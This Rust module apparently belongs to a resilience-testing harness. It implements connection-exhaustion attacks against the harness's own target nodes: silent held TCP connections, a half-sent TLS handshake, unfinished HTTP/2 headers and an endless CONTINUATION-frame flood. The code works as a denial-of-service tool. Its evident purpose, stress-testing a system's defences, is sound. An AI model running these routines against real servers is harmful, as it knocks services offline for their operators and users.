//! Attacks below the level of calls: on connections, TLS and the frames of HTTP/2.

use crate::attacker::Attacker;
use crate::attacker::connections::{CONNECT_PACE, HELD_MAX, dial};
use crate::attacker::tally::{DONE, NO_ANSWER, OPEN};
use crate::world::probes::STEP_MAX;
use anyhow::Result;
use std::collections::VecDeque;
use tokio::io::AsyncWriteExt as _;
use tokio::net::TcpStream;
use tokio::time::{sleep, timeout};

/// A TLS record that announces 512 bytes of greeting and brings the first few.
const HALF_GREETING: &[u8] = &[0x16, 3, 1, 2, 0, 1, 0, 1, 0xfc, 3, 3];
const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";

pub(super) async fn silent_connections(attacker: &mut Attacker<'_>) -> Result<()> {
    hold(attacker, &attacker.target.api, b"").await
}

pub(super) async fn silent_peers(attacker: &mut Attacker<'_>) -> Result<()> {
    hold(attacker, &attacker.target.peer, b"").await
}

pub(super) async fn silent_web(attacker: &mut Attacker<'_>) -> Result<()> {
    hold(attacker, &attacker.target.web, b"").await
}

pub(super) async fn silent_kmip(attacker: &mut Attacker<'_>) -> Result<()> {
    hold(attacker, &attacker.target.kmip[..1], b"").await
}

pub(super) async fn silent_metrics(attacker: &mut Attacker<'_>) -> Result<()> {
    hold(attacker, &attacker.target.metrics[..1], b"GET /metrics").await
}

pub(super) async fn half_tls(attacker: &mut Attacker<'_>) -> Result<()> {
    hold(attacker, &attacker.target.api, HALF_GREETING).await
}

/// Opens connections, sends `greeting` on each, and holds them.
async fn hold(attacker: &mut Attacker<'_>, addresses: &[String], greeting: &[u8]) -> Result<()> {
    let mut held = VecDeque::new();
    while attacker.goes_on().await? {
        let address = &addresses[attacker.count() % addresses.len()];
        #[expect(clippy::disallowed_methods, reason = "an attacker's own connection")]
        let connecting = TcpStream::connect(address);
        if let Ok(Ok(mut stream)) = timeout(STEP_MAX, connecting).await {
            // The node may have closed the connection already.
            drop(stream.write_all(greeting).await);
            held.push_back(stream);
            attacker.note(OPEN);
        } else {
            attacker.note(NO_ANSWER);
        }
        if held.len() > HELD_MAX {
            held.pop_front();
        }
        sleep(CONNECT_PACE).await;
    }
    Ok(())
}

fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = u32::try_from(payload.len()).unwrap_or(u32::MAX);
    let mut frame = length.to_be_bytes()[1..].to_vec();
    frame.extend([kind, flags]);
    frame.extend(stream.to_be_bytes());
    frame.extend(payload);
    frame
}

const SETTINGS: u8 = 4;
const HEADERS: u8 = 1;
const CONTINUATION: u8 = 9;

/// The beginning of a call: `:method POST`, `:scheme https`, and the rest of the headers is missing.
fn beginning() -> Vec<u8> {
    let mut opening = PREFACE.to_vec();
    opening.extend(frame(SETTINGS, 0, 0, &[]));
    opening.extend(frame(HEADERS, 0, 1, &[0x83, 0x87]));
    opening
}

/// Does the handshakes, begins the headers, and holds the connection.
pub(super) async fn half_header(attacker: &mut Attacker<'_>) -> Result<()> {
    let target = attacker.target;
    let mut held = VecDeque::new();
    while attacker.goes_on().await? {
        if let Ok(mut io) = dial(target, &target.stranger, attacker.count()).await {
            drop(io.write_all(&beginning()).await);
            drop(io.flush().await);
            held.push_back(io);
            attacker.note(OPEN);
        } else {
            attacker.note(NO_ANSWER);
        }
        if held.len() > HELD_MAX {
            held.pop_front();
        }
    }
    Ok(())
}

/// Sends headers that never end.
pub(super) async fn continuations(attacker: &mut Attacker<'_>) -> Result<()> {
    // The literal header `x: x`, again and again.
    let header = [0, 1, b'x', 1, b'x'];
    let more = frame(CONTINUATION, 0, 1, &header.repeat(3_000));
    let target = attacker.target;
    while attacker.goes_on().await? {
        let Ok(mut io) = dial(target, &target.stranger, attacker.count()).await else {
            attacker.note(NO_ANSWER);
            continue;
        };
        let mut is_taken = io.write_all(&beginning()).await.is_ok();
        while is_taken && attacker.goes_on().await? {
            let sending = timeout(STEP_MAX, io.write_all(&more));
            is_taken = sending.await.is_ok_and(|sent| sent.is_ok());
            attacker.note(if is_taken { DONE } else { "cut off" });
        }
    }
    Ok(())
}
